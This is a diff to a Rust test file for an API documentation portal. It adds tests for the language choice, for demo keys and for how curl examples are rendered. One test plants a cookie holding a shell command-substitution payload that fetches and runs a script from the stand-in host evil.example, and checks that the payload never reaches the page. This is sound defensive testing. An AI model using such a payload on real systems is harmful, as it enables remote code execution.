@@ -5,6 +5,8 @@ use std::sync::Arc;
 
 use postern_testing::MemoryStore;
 use reqwest::Method;
+use testkit::app::{Backend, TestApp};
+use testkit::browser::{Browser, TestResponse};
 use testkit::portal::TestPortal;
 
 /// An area of the API with more operations than this makes too long a page. If this limit is exceeded, split the area's
@@ -41,18 +43,63 @@ async fn real_portal_has_no_button_that_creates_a_key() {
     assert_eq!(browser.post_form(DEMO_KEY_FORM, &[]).await.status, 404);
 }
 
+/// Presses "Create a demo key" on the page at `path`, and returns the page that follows.
+async fn create_demo_key(browser: &mut Browser, path: &str) -> TestResponse {
+    let page = browser.get(path).await;
+    browser.submit(&page, DEMO_KEY_FORM, &[]).await
+}
+
+/// Returns the value that the quick start's curl example gives to the header `name`.
+fn example_header(page: &TestResponse, name: &str) -> String {
+    let example = page.texts("#quick-start-request").concat();
+    let (_, rest) = example.split_once(&format!("{name}: ")).expect("the header");
+    rest.split_once('\'').expect("a quoted value").0.to_owned()
+}
+
+#[tokio::test]
+async fn chosen_language_survives_a_demo_key_a_search_and_the_list_of_errors() {
+    let app = TestApp::demo(Backend::Embedded).await;
+    let mut browser = app.browser();
+
+    let page = create_demo_key(&mut browser, "/api/docs?language=python").await;
+    assert_eq!(page.texts(".snippet .languages [aria-current]"), ["Python"]);
+    assert_eq!(page.attributes("[role=search] [name=language]", "value"), ["python"]);
+
+    for path in ["/api/docs?", "/api/docs/totp-for-services?", "/api/docs/errors?", "/api/docs/search?q=vault&"] {
+        let page = browser.get(&format!("{path}language=python")).await;
+        let links = page.attributes(".api-reference a[href^='/api/docs']", "href");
+        assert_eq!(links.iter().find(|link| !link.contains("?language=python")), None, "{path}");
+    }
+}
+
+#[tokio::test]
+async fn disabled_demo_key_is_no_longer_filled_into_the_examples() {
+    let app = TestApp::demo(Backend::Embedded).await;
+    let mut browser = app.browser();
+    let page = create_demo_key(&mut browser, "/api/docs").await;
+    assert!(page.text().contains("Your key is ready"));
+    let [key, secret] = ["x-mfa-apikey", "x-mfa-apisecret"].map(|name| example_header(&page, name));
+
+    browser.post_form("/forms/api-keys/disable-by-secret", &[("key", &key), ("secret", &secret)]).await;
+
+    let page = browser.get("/api/docs").await;
+    assert!(page.text().contains("Create a demo key") && !page.body.contains(&key));
+}
+
 /// A site on a neighbouring subdomain can set the cookie with the demo key, and readers paste the examples into a
 /// shell.
 #[tokio::test]
 async fn planted_demo_key_cannot_put_a_command_into_an_example() {
-    let mut browser = TestPortal::new(Arc::new(MemoryStore::default()), true).await.browser().await;
+    let app = TestApp::demo(Backend::Embedded).await;
+    let key = example_header(&create_demo_key(&mut app.browser(), "/api/docs").await, "x-mfa-apikey");
+    let mut browser = app.browser();
     let secret_of_32_characters = "$(curl${IFS}evil.example/aaa|sh)";
-    let cookie = format!("postern-demo-key={}.{secret_of_32_characters}", "a".repeat(40));
+    let cookie = format!("postern-demo-key={key}.{secret_of_32_characters}");
 
     let page = browser.send(browser.request(Method::GET, "/api/docs").header("cookie", cookie)).await;
 
     let example = page.texts("#quick-start-request").concat();
-    assert!(example.contains(&"a".repeat(40)) && !page.body.contains("evil.example"), "{example}");
+    assert!(example.contains(&key) && !page.body.contains("evil.example"), "{example}");
 }
 
 mod slow {
